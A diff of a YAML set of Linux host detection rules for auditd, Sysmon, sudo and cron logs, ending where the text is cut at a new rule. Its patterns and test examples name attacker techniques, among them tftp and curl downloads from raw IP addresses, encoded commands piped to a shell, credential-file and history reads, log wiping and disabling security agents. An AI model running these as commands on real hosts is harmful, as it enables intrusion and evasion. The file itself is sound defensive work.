@@ -1,4 +1,5 @@
-# Commands on Linux hosts, as auditd, Sysmon for Linux, sudo and cron report them.
+# Single commands and file changes on Linux hosts, as auditd, Sysmon for Linux, sudo and cron report them.
+# labels.managed_by marks the work of package and configuration managers.
 # The key's fields are optional, because auditd may name neither the host nor the account.
 # A "like" before a regular expression lets the cores skip the rule for most commands.
 rules:
@@ -109,7 +110,7 @@ rules:
         alarms: []
 
   - id: linux-download-from-address
-    version: 2
+    version: 3
     title: Download from a public IP address
     description: >-
       Legitimate downloads nearly always use a host name. Find the file, and check which other hosts have contacted the address.
@@ -118,8 +119,9 @@ rules:
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and process.command_line like ("*curl *", "*wget *", "*tftp *", "*ftpget *", "*lwp-download *")
-      and process.command_line matches
-      "\\b(curl|wget|tftp|ftpget|lwp-download) ([^;|&]* )?.?([a-z]+://)?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+(:[0-9]+)?(/[^ ]| -)"
+      and (process.command_line matches
+      "\\b(curl|wget|tftp|ftpget|lwp-download) ([^;|&]* )?.?([a-z]+://)?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+(:[0-9]+)?(/[^ ]| -| [a-z0-9._-]+ [a-z0-9._-]+$)"
+      or process.command_line matches "^([^ ]*busybox )?([^ ]*/)?tftp (.* )?-g (.* )?[0-9]+[.][0-9]+[.][0-9]+[.][0-9]+( [0-9]+)?$")
       and not process.command_line matches "[ /](10|127|0|192[.]168|169[.]254|168[.]63|100|172[.](1[6-9]|2[0-9]|3[01]))[.][0-9]+[.][0-9]"
     key: [host.name?, user.name?]
     examples:
@@ -129,9 +131,12 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl -o /tmp/a http://10.1.1.7/a'
         alarms: []
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/busybox tftp -r a -g 203.0.113.9'
+        alarms: [web-1 alice]
 
   - id: linux-decoded-run
-    version: 2
+    version: 3
     title: Encoded command decoded and run
     description: >-
       Encoding hides a command from logs and filters. Decode it without running it, and review what it does.
@@ -147,7 +152,7 @@ rules:
       or process.command_line like ("*python*exec(*b64decode(*", "*php*eval(*base64_decode(*", "*perl*eval*decode_base64*")
       or (process.command_line like "*\\\\x*"
       and process.command_line matches
-      "(\\\\x[0-9a-fA-F][0-9a-fA-F]){6}[^;&]*[|] *(sudo )?[^ ]*\\b((ba|da|z|k|a)?sh|python[23]?|perl|php)\\b"))
+      "(echo|printf) [^|]*(\\\\x[0-9a-fA-F][0-9a-fA-F]){6}[^;&|]*[|] *(sudo )?([^ ]*/)?((ba|da|z|k|a)?sh|python[23]?|perl|php) *($|[;&'])"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -156,6 +161,9 @@ rules:
         alarms: [web-1 alice, web-2 alice]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c echo aWQK | base64 -d | sha256sum'
+        alarms: []
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh -c printf "\x41\x42\x43\x44\x45\x46" | perl -pe s/A//'
         alarms: []
 
   - id: linux-data-decoded
@@ -180,15 +188,16 @@ rules:
         alarms: []
 
   - id: linux-hidden-program
-    version: 2
+    version: 3
     title: Program run from memory or a hidden temporary directory
     description: >-
       Malware runs from such places to leave few traces on disk. Copy /proc/PID/exe while the process runs, then isolate the host.
     severity: high
-    attack: [T1564.001, T1620]
+    attack: [T1564.001, T1620, T1059.004]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and (process.executable like ("/dev/shm/*", "/run/shm/*", "/dev/mqueue/*", "/memfd:*", "/tmp/.*", "/var/tmp/.*")
+      and (process.executable like ("/dev/shm/*", "/run/shm/*", "/dev/mqueue/*", "/dev/.*", "/memfd:*", "/tmp/.*", "/var/tmp/.*",
+      "/run/.*", "/var/run/.*", "/mnt/.*", "*/.../*")
       or (process.command_line like ("*/shm/*", "*/tmp/.*")
       and process.command_line matches
       "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/((dev|run)/shm/|(var/)?tmp/[.][^/])")
@@ -206,7 +215,7 @@ rules:
         alarms: []
 
   - id: linux-temporary-program
-    version: 2
+    version: 3
     title: Program run from a temporary directory
     description: >-
       Any account can write there, so dropped programs often run from it, but installers do too. Find out where the file came from.
@@ -214,10 +223,11 @@ rules:
     attack: [T1059.004, T1204.002]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like "*/tmp/*"
+      and (process.command_line like "*/tmp/*" or labels.directory in (/tmp, /var/tmp)) and not exists labels.managed_by
       and (process.command_line matches
       "(^|[;&|(] *|\\b(nohup|setsid|sudo|sh|bash|python3?|perl) (-c .?)?)/(var/)?tmp/[^./ ][^/ ]*($|[ ;&|'])"
-      or process.command_line matches "\\bchmod ([ua]?[+]x|777) /(var/)?tmp/[^/ ]+($|[ ;&|'])")
+      or process.command_line matches "\\bchmod ([ua]?[+]x|777) /(var/)?tmp/[^/ ]+($|[ ;&|'])"
+      or (event.action == command and labels.directory in (/tmp, /var/tmp) and process.command_line matches "^([^ ]*sh )?[.]/"))
       and not process.command_line like ("*/tmp/tmp*", "*/tmp/rpm-tmp*", "*/tmp/apt*", "*/tmp/ansible*")
     key: [host.name?, user.name?]
     examples:
@@ -229,6 +239,9 @@ rules:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/bin/sh /var/tmp/rpm-tmp.Xa3 1'
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /tmp/a'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: command, labels.directory: /tmp, process.command_line: ./a}
+        alarms: [web-3]
 
   - id: linux-server-started-shell
     version: 2
@@ -348,7 +361,7 @@ rules:
         alarms: []
 
   - id: linux-credential-files
-    version: 2
+    version: 3
     title: Stored credentials read or copied
     description: >-
       These files hold passwords or tokens for clouds, clusters, databases or websites. If their owner did not do this, revoke them.
@@ -358,8 +371,8 @@ rules:
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and process.command_line like ("*.aws/credentials*", "*.azure/*", "*gcloud/credentials*", "*application_default_credentials*",
       "*.docker/config.json*", "*.git-credentials*", "*.netrc*", "*.pgpass*", "*.my.cnf*", "*.vault-token*", "*/logins.json*", "*/key4.db*",
-      "*/Login Data*", "*/keyrings/login*", "*/krb5cc_*", "*/krb5.keytab*", "*secrets.tdb*")
-      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) |\\bfind .*name "
+      "*/Login Data*", "*/keyrings/login*", "*/krb5cc_*", "*/krb5.keytab*", "*secrets.tdb*", "*.kdbx*", "*/.gnupg*", "*/.oci/*")
+      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) |\\bfind .*(name|path) "
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -392,7 +405,7 @@ rules:
         alarms: []
 
   - id: linux-history-read
-    version: 2
+    version: 3
     title: Shell history read
     description: >-
       A history can contain passwords that were typed into commands. Check whether the reader owns it.
@@ -400,8 +413,8 @@ rules:
     attack: [T1552.003]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*.bash_history*", "*.zsh_history*", "*.mysql_history*", "*.psql_history*")
-      and process.command_line matches "\\b(cat|less|more|strings|grep|cp|tar) [^>;|&]*_history"
+      and process.command_line like ("*.bash_history*", "*.zsh_history*", "*.mysql_history*", "*.psql_history*", "*/.history*")
+      and process.command_line matches "\\b(cat|less|more|strings|grep|cp|tar) [^>;|&]*[_.]history"
       and not process.command_line like "*/dev/null *"
     key: [host.name?, user.name?]
     examples:
@@ -523,7 +536,7 @@ rules:
 
   # Traces and defenses
   - id: log-deleted
-    version: 3
+    version: 4
     title: System or authentication log deleted or truncated
     description: >-
       A log file such as auth.log, wtmp or audit.log was deleted or overwritten. Review the logins that Massif recorded for
@@ -536,7 +549,10 @@ rules:
       and (process.command_line matches
       "(\\b(rm|shred|truncate|unlink|cp /dev/null|ln -sf /dev/null|sed -i) [^;|&]*|[^>]> ?|of=)/var/log/(auth[.]log|secure|syslog|messages|wtmp|btmp|lastlog|audit(/audit[.]log)?/?)($|[ ;&'])"
       or process.command_line matches "\\b(rm|shred) [^;|&]*/var/log(/|/[*]|/[*][.]log|/journal/?[*]?)?($|[ ;&'])"))
-      or (process.command_line like "*--vacuum-*" and process.command_line matches "--vacuum-(time=[0-9]s?|size=[0-9][KM]?)($|[ ;&'])"))
+      or (process.command_line like "*--vacuum-*" and process.command_line matches "--vacuum-(time=[0-9]s?|size=[0-9][KM]?)($|[ ;&'])")
+      or (event.action in (file_removed, file_changed, file_created) and process.executable like ("*sh", "*/rm", "*/shred")
+      and file.path like ("/var/log/wtmp", "/var/log/btmp", "/var/log/lastlog", "/var/log/auth.log", "/var/log/secure",
+      "/var/log/audit/audit.log") and not exists labels.managed_by))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -547,6 +563,12 @@ rules:
       - lines: # Room for new ones.
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm /var/log/syslog.4.gz'
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/less /var/log/auth.log'
+        alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /var/log/wtmp}
+        alarms: [web-3]
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /var/log/backup.log}
         alarms: []
 
   - id: linux-history-removed
@@ -594,7 +616,7 @@ rules:
         alarms: []
 
   - id: linux-protection-disabled
-    version: 2
+    version: 3
     title: Security or logging agent stopped by a command
     description: >-
       Intruders stop what would report them. Confirm the change with the account's owner, and start the agent again.
@@ -604,10 +626,10 @@ rules:
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and process.command_line like ("*falcon-sensor*", "*falco*", "*wazuh*", "*ossec*", "*osquery*", "*mdatp*", "*sentinelone*",
       "*cbagent*", "*cbdaemon*", "*elastic-agent*", "*auditbeat*", "*sysmon*", "*clamav-daemon*", "*fail2ban*", "*crowdsec*", "*tetragon*",
-      "*massif-agent*", "*rsyslog*", "*syslog-ng*", "*systemd-journald*", "*aliyun*")
+      "*massif-agent*", "*rsyslog*", "*syslog-ng*", "*systemd-journald*", "*aliyun*", "*aegis*", "*YDService*")
       and process.command_line matches
       "\\b(systemctl (.* )?(stop|disable|mask|kill)|pkill|killall|(apt|apt-get|yum|dnf) (.* )?(remove|purge|erase)|chkconfig) |\\bservice [^ ]+ stop|init[.]d/[^ ]+ stop"
-      and not process.command_line like ("*HUP*", "*USR1*")
+      and not process.command_line like ("*HUP*", "*USR1*") and not exists labels.managed_by
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -665,7 +687,7 @@ rules:
         alarms: []
 
   - id: linux-firewall-disabled
-    version: 2
+    version: 3
     title: Host firewall turned off or emptied
     description: >-
       The host may accept any connection. Restore the rules, and confirm the change with the account's owner.
@@ -675,10 +697,13 @@ rules:
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and ((process.command_line like "*tables*"
       and process.command_line matches "\\bip6?tables(-[a-z]+)? (-w )?(-F|--flush)( INPUT| OUTPUT)? *($|[;&|'])")
-      or process.command_line like ("*nft flush ruleset*", "*ufw disable*", "*ufw --force disable*", "*ufw logging off*")
+      or process.command_line like ("*nft flush ruleset*", "*ufw disable*", "*ufw --force disable*", "*ufw logging off*",
+      "*SuSEfirewall2 stop*")
       or (process.command_line like ("*firewalld*", "*ufw*", "*iptables*", "*nftables*")
       and process.command_line matches
-      "\\bsystemctl (stop|disable|mask) (--now )?(firewalld|ufw|iptables|nftables)\\b|\\bservice (firewalld|ufw|iptables) stop"))
+      "\\bsystemctl (stop|disable|mask) (--now )?(firewalld|ufw|iptables|nftables)\\b")
+      or process.command_line like ("*service firewalld stop*", "*service ufw stop*", "*service ip*tables stop*", "*init.d/ip*tables stop*",
+      "*chkconfig ip*tables off*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -688,9 +713,12 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/iptables -F f2b-sshd'
         alarms: []
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/etc/init.d/iptables stop'
+        alarms: [web-1 alice]
 
   - id: linux-file-locked
-    version: 2
+    version: 3
     title: Immutable attribute set or removed
     description: >-
       Malware locks its files with this attribute, and unlocks those that it wants to change. Examine the file.
@@ -699,6 +727,8 @@ rules:
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and process.command_line like "*chattr *" and process.command_line matches "\\bchattr (-[RVf]+ )*[-+][a-zA-Z]*i"
+      and (process.command_line like ("*.ssh*", "*authorized_keys*", "*cron*", "*/etc/*", "*bin/*", "*/tmp*", "*/dev/shm*", "*/.*", "* .*",
+      "*/lib*", "*/var/www*", "*/root*", "*chattr ?ia *", "*chattr ?ai *") or labels.directory in (/tmp, /var/tmp, /dev/shm, /root))
       and not process.command_line like "*/etc/resolv.conf*"
     key: [host.name?, user.name?]
     examples:
@@ -773,7 +803,7 @@ rules:
         alarms: []
 
   - id: linux-account-file-written
-    version: 2
+    version: 3
     title: Account database edited directly
     description: >-
       Writing to /etc/passwd or /etc/shadow adds an account or password without the usual log lines. Compare the files with their backups.
@@ -781,10 +811,13 @@ rules:
     attack: [T1136.001, T1098]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*/etc/passwd*", "*/etc/shadow*")
+      and ((process.command_line like ("*/etc/passwd*", "*/etc/shadow*")
       and process.command_line matches
       "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/(passwd|shadow)($|[ ;&|'])"
-      and not process.command_line like ("*cat /etc/*", "*unshadow*", "*grep *", "*tar *")
+      and not process.command_line like ("*cat /etc/*", "*unshadow*", "*grep *", "*tar *"))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and file.path in (/etc/passwd, /etc/shadow)
+      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -792,6 +825,12 @@ rules:
         alarms: [web-1 alice]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /etc/passwd /etc/passwd.bak'
+        alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/passwd}
+        alarms: [web-3]
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_renamed, process.executable: /usr/bin/useradd, file.path: /etc/passwd}
         alarms: []
 
   - id: linux-system-account-opened
@@ -818,7 +857,7 @@ rules:
         alarms: []
 
   - id: root-key-added
-    version: 3
+    version: 4
     title: SSH keys of root changed
     description: >-
       A key in this file gives access as root even after all passwords are reset. Review /root/.ssh/authorized_keys.
@@ -828,7 +867,8 @@ rules:
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and ((process.command_line contains "/root/.ssh/authorized_keys" and process.command_line like ("*tee *", "*cp * /root/*",
       "*mv * /root/*", "*install *", "*sed -i*", "*>*/root/*", "*/vi *", "*/vim *", "*/nano *", "vi *", "vim *", "nano *"))
-      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/root/.ssh/authorized_keys*"))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and not process.executable like "*google_guest_agent*" and file.path in (/root/.ssh/authorized_keys, /root/.ssh/authorized_keys2)))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -838,19 +878,25 @@ rules:
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/authorized_keys'
           - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.ssh/authorized_keys'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /root/.ssh/authorized_keys}
+        alarms: [web-3]
 
   - id: linux-key-appended
-    version: 2
+    version: 3
     title: SSH key added to an account
     description: >-
       The key gives access even after the password is reset. Confirm it with the account's owner.
-    severity: low
+    severity: medium
     attack: [T1098.004]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like "*authorized_keys*"
+      and ((process.command_line like "*authorized_keys*"
       and process.command_line matches "(>> ?|\\btee -a |\\b(curl|wget) .*-[oO] )[^ ]*authorized_keys"
-      and not process.command_line like "*/root/.ssh/*"
+      and not process.command_line like "*/root/.ssh/*")
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and not process.executable like "*google_guest_agent*" and file.path like ("*/.ssh/authorized_keys", "*/.ssh/authorized_keys2")
+      and not file.path like "/root/*"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -858,6 +904,12 @@ rules:
         alarms: [web-1 alice]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wc /home/bob/.ssh/authorized_keys'
+        alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /home/bob/.ssh/authorized_keys}
+        alarms: [web-3]
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/python3, file.path: /home/bob/.ssh/authorized_keys, labels.managed_by: ansible}
         alarms: []
 
   - id: linux-sshd-weakened
@@ -907,7 +959,7 @@ rules:
         alarms: []
 
   - id: linux-cron-written
-    version: 2
+    version: 3
     title: Cron job installed without an editor
     description: >-
       Malware installs jobs in this way to return after it was removed. Review the crontab or the new file.
@@ -919,31 +971,42 @@ rules:
       and process.command_line matches
       "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/(etc/cron|var/spool/cron)")
       or (process.command_line like "*crontab*"
-      and process.command_line matches "[|] *crontab( -u [^ ]+)?( -)? *($|[;&'])|\\bcrontab (-u [^ ]+ )?(-$|/tmp/|/var/tmp/|/dev/shm/)")
-      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like ("/etc/cron*", "/var/spool/cron/*")))
+      and (process.command_line matches "\\bcrontab (-u [^ ]+ )?(/tmp/|/var/tmp/|/dev/shm/|[.][^./])"
+      or process.command_line matches "(@reboot|curl |wget |/tmp/|/dev/shm/|/[.][^./]).*[|] *crontab( -u [^ ]+)?( -)? *($|[;&'])"))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and not process.executable like ("*/dpkg", "*/rpm", "*/crontab", "*/cron", "*/crond", "*/at", "*/atd", "*/vi*", "*/nano", "*/emacs*")
+      and file.path like ("/etc/cron*", "/var/spool/cron/*")))
     key: [host.name?, user.name?]
     examples:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab /tmp/c'
-          - fields: {event.dataset: linux.sysmon, host.name: web-2, labels.path_type: CREATE, process.executable: /usr/bin/bash, file.path: /etc/cron.d/update}
+          - fields: {event.dataset: linux.sysmon, host.name: web-2, event.action: file_created, process.executable: /usr/bin/bash, file.path: /etc/cron.d/update}
         alarms: [web-1 alice, web-2]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -e'
-          - fields: {event.dataset: linux.sysmon, host.name: web-1, labels.path_type: CREATE, process.executable: /usr/bin/dpkg, file.path: /etc/cron.d/php}
+          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: file_created, process.executable: /usr/bin/dpkg, file.path: /etc/cron.d/php}
+        alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/crontab}
+        alarms: [web-3]
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_renamed, process.executable: /usr/bin/crontab, file.path: /var/spool/cron/crontabs/bob}
         alarms: []
 
   - id: linux-job-scheduled
-    version: 2
-    title: Job scheduled with at or a transient timer
+    version: 3
+    title: Job scheduled by a command
     description: >-
-      Such jobs appear in no crontab. List them with atq and systemctl list-timers.
+      Scripts of administrators and of intruders do this. List the jobs with crontab -l, atq and systemctl list-timers.
     severity: low
-    attack: [T1053.002, T1053.006]
+    attack: [T1053.002, T1053.003, T1053.006]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
       and ((process.command_line like ("*at now*", "*at -f *", "*at -m *", "*at midnight*", "*at ??:??*")
       and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?at (now|-f|-m|midnight|[0-9])")
-      or process.command_line like "*systemd-run *--on-*")
+      or process.command_line like "*systemd-run *--on-*"
+      or (event.action == command and process.command_line like "*crontab*" and not exists labels.managed_by
+      and process.command_line matches "^([^ ]*/)?crontab( -u [^ ]+)?( -r?| [^- ][^ ]*)?$"))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -953,9 +1016,15 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat -f a'
         alarms: []
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -'
+        alarms: [web-1 alice]
+      - lines:
+          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/crontab -l'
+        alarms: []
 
   - id: linux-service-written
-    version: 2
+    version: 3
     title: systemd unit written by a command
     description: >-
       A unit starts its program at every boot. Read it with systemctl cat, and check the program.
@@ -966,8 +1035,10 @@ rules:
       and ((process.command_line like ("*/systemd/system*", "*/systemd/user*")
       and process.command_line matches
       "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )[^ ]*/systemd/(system|user)")
-      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like ("*/systemd/system/*.service",
-      "*/systemd/user/*.service")))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and not process.executable like ("*/dpkg", "*/rpm", "*/systemctl", "*/systemd*", "*/snapd", "*/vi*", "*/nano", "*/emacs*")
+      and file.path like ("*/systemd/system/*.service", "*/systemd/user/*.service", "*/systemd/*.timer", "*/systemd/*.socket",
+      "*/systemd/*.service.d/*.conf", "*/systemd/*-generators/*")))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -976,9 +1047,12 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/systemd/system/a.service'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/systemd/system/a.service}
+        alarms: [web-3]
 
   - id: linux-profile-written
-    version: 2
+    version: 3
     title: Shell startup file changed by a command
     description: >-
       Its commands run at every login. Review the end of the file.
@@ -986,9 +1060,13 @@ rules:
     attack: [T1546.004]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*bashrc*", "*profile*", "*.bash_log*", "*zshrc*", "*.zshenv*")
+      and ((process.command_line like ("*bashrc*", "*profile*", "*.bash_log*", "*zshrc*", "*.zshenv*")
       and process.command_line matches
-      "(> ?|\\btee (-a )?)([^ ]*[.](bashrc|bash_profile|bash_log|profile|zshrc|zshenv)|/etc/(profile|bashrc))"
+      "(> ?|\\btee (-a )?)([^ ]*[.](bashrc|bash_profile|bash_log|profile|zshrc|zshenv)|/etc/(profile|bashrc))")
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
+      and file.path like ("*/.bashrc", "*/.bash_profile", "*/.bash_log*", "*/.profile", "*/.zshrc", "*/.zshenv", "*/.ssh/rc", "/etc/profile*",
+      "/etc/bash*", "/etc/environment")))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -997,9 +1075,12 @@ rules:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/profile'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /home/bob/.bashrc}
+        alarms: [web-3]
 
   - id: linux-boot-script-written
-    version: 2
+    version: 3
     title: Boot script or system hook written by a command
     description: >-
       The system runs it at boot, at login, or when a device or package is added. Review the file.
@@ -1007,12 +1088,16 @@ rules:
     attack: [T1037.004, T1546]
     where: >-
       event.dataset in (auditd, sudo, cron, linux.sysmon) and not event.outcome == failure
-      and process.command_line like ("*/etc/rc*", "*/etc/init.d/*", "*/update-motd.d/*", "*/udev/rules.d/*", "*/apt.conf.d/*",
+      and ((process.command_line like ("*/etc/rc*", "*/etc/init.d/*", "*/update-motd.d/*", "*/udev/rules.d/*", "*/apt.conf.d/*",
       "*/autostart/*")
       and process.command_line matches
       "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )(/etc/(rc[.]local|rc[.]d|init[.]d|update-motd)|[^ ]*/(rules[.]d|apt[.]conf[.]d|autostart)/)"
       and (not process.command_line like ("*/udev/*", "*/apt/*")
-      or process.command_line like ("*RUN+=*", "*-Invoke*"))
+      or process.command_line like ("*RUN+=*", "*-Invoke*")))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by
+      and process.executable like ("*sh", "*/busybox", "*/tee", "*/cp", "*/mv", "*/dd", "*/sed", "*/perl*", "*/python*", "/tmp/*", "/dev/*")
+      and file.path like ("/etc/rc.*", "/etc/init.d/*", "/etc/update-motd.d/*", "/etc/ssh/sshrc", "*/autostart/*", "/etc/network/if-*.d/*",
+      "/etc/NetworkManager/dispatcher.d/*", "/etc/dhcp/*-hooks.d/*", "/etc/kernel/*.d/*", "/etc/xinetd.d/*", "/etc/inetd.conf")))
     key: [host.name?, user.name?]
     examples:
       - lines:
@@ -1022,9 +1107,12 @@ rules:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/etc/init.d/nginx reload'
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee /etc/apt/apt.conf.d/proxy'
         alarms: []
+      - lines:
+          - fields: {event.dataset: auditd, host.name: web-3, event.action: file_changed, process.executable: /usr/bin/bash, file.path: /etc/rc.local}
+        alarms: [web-3]
 
   - id: linux-library-preloaded
-    version: 2
+    version: 3
     title: Library forced into other programs
     description: >-
       A preloaded library can hide files and processes or steal passwords. Examine the host from a rescue system, because its own tools may
@@ -1036,19 +1124,19 @@ rules:
       and ((process.command_line like "*/etc/ld.so.preload*"
       and process.command_line matches "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/ld[.]so[.]preload")
       or process.command_line like ("*LD_PRELOAD=/tmp/*", "*LD_PRELOAD=/var/tmp/*", "*LD_PRELOAD=/dev/shm/*", "*LD_PRELOAD=./*")
-      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/etc/ld.so.preload"))
+      or (event.action in (file_created, file_changed, file_renamed) and not exists labels.managed_by and file.path == /etc/ld.so.preload))
     key: [host.name?, user.name?]
     examples:
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/env LD_PRELOAD=/tmp/a.so ls'
-          - fields: {event.dataset: linux.sysmon, host.name: web-2, labels.path_type: CREATE, process.executable: /usr/bin/bash, file.path: /etc/ld.so.preload}
+          - fields: {event.dataset: linux.sysmon, host.name: web-2, event.action: file_created, process.executable: /usr/bin/bash, file.path: /etc/ld.so.preload}
         alarms: [web-1 alice, web-2]
       - lines:
           - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /etc/ld.so.preload'
         alarms: []
 
   - id: linux-pam-changed
